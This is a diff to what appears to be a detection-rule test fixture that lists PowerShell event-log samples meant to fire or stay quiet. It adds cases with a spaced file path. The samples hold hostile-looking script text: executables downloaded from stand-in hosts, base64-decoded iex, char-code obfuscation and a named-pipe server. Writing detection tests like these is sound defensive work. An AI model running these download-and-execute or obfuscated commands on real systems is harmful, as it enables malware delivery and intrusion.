@@ -29,6 +29,10 @@
        ScriptBlockText: '(New-Object Net.WebClient).DownloadFile(''http://x.example/a.exe'', ''a.exe'')'}
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest http://203.0.113.7/a -OutFile a.exe'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: '(New-Object Net.WebClient).DownloadFile(''http://x.example/a.exe'',
+         ''a.exe'')',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
@@ -36,6 +40,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[Convert]::FromBase64String($a)'}
@@ -43,6 +50,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[char]73+[char]69+[char]88+[char]32+[char]40+[char]78+[char]101'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: '[char]73+[char]69+[char]88+[char]32+[char]40+[char]78+[char]101',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[char]13+[char]10'}
@@ -71,6 +81,9 @@
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x'')'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x'')',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Get-ChildItem \\.\pipe\}
@@ -108,6 +121,9 @@
        ScriptBlockText: 'Start-BitsTransfer https://x.example/a a.exe'}
     - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4103, Computer: ws1.example,
        Payload: 'ParameterBinding(Start-BitsTransfer): name="Source"; value="https://x.example/a"'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'Start-BitsTransfer https://x.example/a a.exe',
+       Path: 'C:\Program Files 2\a.ps1'}
   quiet:
     - {Channel: 'Microsoft-Windows-PowerShell/Operational', EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'CmdletsToExport = ''Start-BitsTransfer'''}
